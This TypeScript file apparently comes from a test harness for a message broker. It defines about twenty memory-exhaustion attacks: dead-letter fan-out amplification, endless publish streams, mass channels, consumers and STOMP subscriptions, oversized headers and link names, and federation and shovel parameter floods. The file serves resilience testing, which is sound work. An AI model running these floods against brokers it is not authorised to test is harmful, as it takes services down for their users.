// Attacks of a user who wants the broker to run out of memory. They do not wait for answers, since the memory alarm
// may stop the broker from reading their sockets.

import type { Dialect } from '../fuzz/input.ts'
import { amqp10, sender } from '../fuzz/seeds/amqp10.ts'
import { amqp091 } from '../fuzz/seeds/amqp091.ts'
import { stomp } from '../fuzz/seeds/stomp.ts'
import { stream as streamDialect, subscribe } from '../fuzz/seeds/stream.ts'
import type { FieldTable } from '../support/amqp-wire.ts'
import { encodeMethod, encodePublish } from '../support/amqp-wire.ts'
import { converseMany, numbered, sendAsUser, times } from './conversations.ts'
import { resumedFilters, resumedMessages } from './mqtt-sessions.ts'
import type { Attack, ListenerName, Target } from './target.ts'

const MIB = 2 ** 20
/** The class and method of `channel.open-ok`. */
const channelOpened = '\0\x14\0\x0b'

/** Declares a fanout exchange with so many queues. */
function fanOut(
  exchange: string,
  queues: number,
  args: FieldTable = {},
  durable = false,
): Buffer[] {
  return [
    encodeMethod(1, 'exchange.declare', { exchange, type: 'fanout', durable }),
    ...times(queues, (i) => [
      encodeMethod(1, 'queue.declare', { queue: `${exchange}.${i}`, durable, arguments: args }),
      encodeMethod(1, 'queue.bind', { queue: `${exchange}.${i}`, exchange }),
    ]).flat(),
  ]
}

const dyingTo = (exchange: string): FieldTable => ({
  'x-message-ttl': 0,
  'x-dead-letter-exchange': exchange,
})

const message = (exchange: string, bytes: number, isPersistent = false): Buffer =>
  encodePublish(1, { exchange }, Buffer.alloc(bytes, 1), { deliveryMode: isPersistent ? 2 : 1 })

const kindOf = (isPersistent: boolean): string => (isPersistent ? 'persistent' : 'transient')

/** Logs in, and then sends what `next` returns as fast as the broker reads it, until the broker closes the socket. */
function sendWithoutEnd(target: Target, first: Buffer[], next: (i: number) => Buffer): void {
  const socket = target.dial('amqp').on('end', () => socket.destroy())
  let count = 0
  const send = (): void => {
    socket.write(next(count++), (error) => error ?? setImmediate(send))
  }
  socket.write(Buffer.concat([...amqp091.login, ...first]), send)
}

const publishers =
  (bytes: number): Attack =>
  async (target) => {
    await sendAsUser(target, fanOut('a', 1))
    const batch = Buffer.concat(times(Math.ceil(MIB / (bytes + 50)), () => message('a', bytes)))
    for (let i = 0; i < 20; i++) sendWithoutEnd(target, [], () => batch)
    return `20 connections publish messages of ${bytes} bytes that nobody takes`
  }

const square: Attack = async (target) => {
  await sendAsUser(target, [
    ...fanOut('c', 1000),
    ...fanOut('b', 1000, dyingTo('c')),
    ...fanOut('a', 1000, dyingTo('b')),
    message('a', 1),
  ])
  return 'one message dies in 1000 queues, and each dead letter in 1000 more'
}

const chain =
  (bytes: number, durable: boolean): Attack =>
  async (target) => {
    const pairs = times(40, (i) => fanOut(`e${i}`, 2, dyingTo(`e${i + 1}`), durable))
    const first = message('e0', bytes, durable)
    await sendAsUser(target, [...fanOut('e40', 1, {}, durable), ...pairs.flat(), first])
    return `a ${kindOf(durable)} message of ${bytes} bytes dies in a chain of 40 pairs of queues`
  }

const sharedBody =
  (durable: boolean): Attack =>
  async (target) => {
    const queues = [...fanOut('b', 1, {}, durable), ...fanOut('a', 1000, dyingTo('b'), durable)]
    await sendAsUser(target, [...queues, message('a', 4 * MIB, durable)])
    return `a ${kindOf(durable)} message of 4 MiB dies in 1000 queues, which all dead-letter to the same one`
  }

const wideCommit: Attack = async (target) => {
  await sendAsUser(target, fanOut('a', 3000))
  const commit = [...times(100_000, () => message('a', 1)), encodeMethod(1, 'tx.commit')]
  sendWithoutEnd(target, [encodeMethod(1, 'tx.select')], () => Buffer.concat(commit))
  return 'commits of 100,000 messages to 3000 queues'
}

const largeBindings: Attack = async (target) => {
  const fields = { queue: 'a.0', exchange: 'amq.match', arguments: numbered(2000, 1) }
  sendWithoutEnd(target, fanOut('a', 1), (i) =>
    encodeMethod(1, 'queue.bind', { ...fields, routingKey: `${i}` }),
  )
  return 'bindings with 2000 arguments, without end'
}

const consumers =
  (type: string): Attack =>
  async (target) => {
    const consume = encodeMethod(1, 'basic.consume', { queue: 'a.0' })
    const batch = Buffer.concat(times(1000, () => consume))
    const prefetch = encodeMethod(1, 'basic.qos', { prefetchCount: 1 })
    sendWithoutEnd(
      target,
      [...fanOut('a', 1, { 'x-queue-type': type }, true), prefetch],
      () => batch,
    )
    return `consumers of one ${type} queue, without end`
  }

const streamHeaders: Attack = async (target) => {
  const headers = { large: 'x'.repeat(100_000) }
  const publish = encodePublish(1, { exchange: 'a' }, Buffer.alloc(1), { headers })
  await sendAsUser(target, [...fanOut('a', 1, { 'x-queue-type': 'stream' }, true), publish])
  const fields = { queue: 'a.0', arguments: { 'x-stream-offset': 'first' } }
  const consumes = times(200, () => encodeMethod(1, 'basic.consume', fields))
  const prefetch = encodeMethod(1, 'basic.qos', { prefetchCount: 1 })
  await sendOnMany(target, 25, amqp091, channelOpened, [prefetch, ...consumes])
  return '5000 consumers of a stream each get a message with 100 KB of headers'
}

/** The connections are there before memory runs short, so it would not help to refuse new ones. */
async function sendOnMany(
  target: Target,
  count: number,
  { login, service }: Dialect,
  loggedIn: string,
  frames: Buffer[],
): Promise<void> {
  const sockets = await converseMany(count, target, service as ListenerName, () => login, loggedIn)
  const bytes = Buffer.concat(frames)
  for (const socket of sockets) socket.write(bytes)
}

const channels: Attack = async (target) => {
  const opens = times(2046, (i) => encodeMethod(i + 2, 'channel.open'))
  await sendOnMany(target, 1000, amqp091, channelOpened, opens)
  return '1000 connections with 2047 channels each'
}

const links: Attack = async (target) => {
  const name = 'n'.repeat(100_000)
  const attaches = times(256, (handle) => sender(undefined, { handle, name: name + handle }))
  await sendOnMany(target, 100, amqp10, 'RabbitMQ', attaches)
  return '100 connections of AMQP 1.0 with 256 links each, whose names have 100 KB'
}

const streamSubscriptions: Attack = async (target) => {
  const stream = { queue: 's', durable: true, arguments: { 'x-queue-type': 'stream' } }
  await sendAsUser(target, [encodeMethod(1, 'queue.declare', stream)])
  const filters = Object.fromEntries(times(1000, (i) => [`filter.${i}`, `${i}`]))
  const subscriptions = times(256, (id) => subscribe(filters, id))
  await sendOnMany(target, 300, streamDialect, 'advertised_port', subscriptions)
  return '300 stream connections with 256 subscriptions each, which have 1000 filter values'
}

const stompFrame = (head: string, body = ''): Buffer => Buffer.from(`${head}\n\n${body}\0`)

const stompSubscriptions: Attack = async (target) => {
  await sendAsUser(target, fanOut('a', 1))
  const frames = times(20_000, (i) => stompFrame(`SUBSCRIBE\nid:${i}\ndestination:/amq/queue/a.0`))
  await sendOnMany(target, 30, stomp, 'CONNECTED', frames)
  return '30 STOMP connections with 20,000 subscriptions each'
}

const stompTransactions: Attack = async (target) => {
  const send = stompFrame('SEND\ntransaction:t\ndestination:/topic/t', 'x'.repeat(MIB))
  const frames = [stompFrame('BEGIN\ntransaction:t'), ...times(60, () => send)]
  await sendOnMany(target, 50, stomp, 'CONNECTED', frames)
  return '50 STOMP connections with an open transaction of 60 MiB each'
}

/** Sets parameters until one is refused, and returns how many there are then. */
async function setParameters(
  { api }: Target,
  path: string,
  value: unknown,
  most: number,
): Promise<number> {
  let count = 0
  while (count < most && (await api.put(`${path}${count}`, { value })).status === 201) count++
  return count
}

const nowhere = 'amqp://u:p@127.0.0.1:1'

const federationLinks: Attack = async (target) => {
  const query = times(32, (i) => `${i}=${'%20'.repeat(9)}`).join('&')
  const uri = times(16, () => `${nowhere}?${query}`)
  const count = await setParameters(target, '/parameters/federation-upstream/%2F/', { uri }, 1000)
  await sendAsUser(target, fanOut('a', 3000))
  const definition = { 'federation-upstream-set': 'all' }
  await target.api.put('/policies/%2F/all', { pattern: '', definition })
  return `3000 queues are federated from ${count} upstreams with the largest URIs`
}

const shovels: Attack = async (target) => {
  const value = { 'src-uri': 'amqp://', 'src-queue': 'q', 'dest-uri': nowhere }
  return `${await setParameters(target, '/parameters/shovel/%2F/', value, 100_000)} shovels that cannot connect`
}

const largeParameters: Attack = async (target) => {
  const value = times(120_000, (i) => ({ upstream: `${i}` }))
  const count = await setParameters(target, '/parameters/federation-upstream-set/%2F/', value, 1000)
  return `${count} sets of 120,000 upstreams`
}

export const exhaustingAttacks: Readonly<Record<string, Attack>> = {
  'small-publishes': publishers(1),
  'large-publishes': publishers(MIB),
  square,
  chain: chain(20_000, false),
  'durable-chain': chain(20_000, true),
  'shared-body': sharedBody(false),
  'durable-body': sharedBody(true),
  'wide-commit': wideCommit,
  bindings: largeBindings,
  consumers: consumers('classic'),
  'stream-consumers': consumers('stream'),
  'stream-headers': streamHeaders,
  channels,
  links,
  'stream-subscriptions': streamSubscriptions,
  'stomp-subscriptions': stompSubscriptions,
  'stomp-transactions': stompTransactions,
  'resumed-filters': resumedFilters,
  'resumed-messages': resumedMessages,
  'federation-links': federationLinks,
  shovels,
  parameters: largeParameters,
}
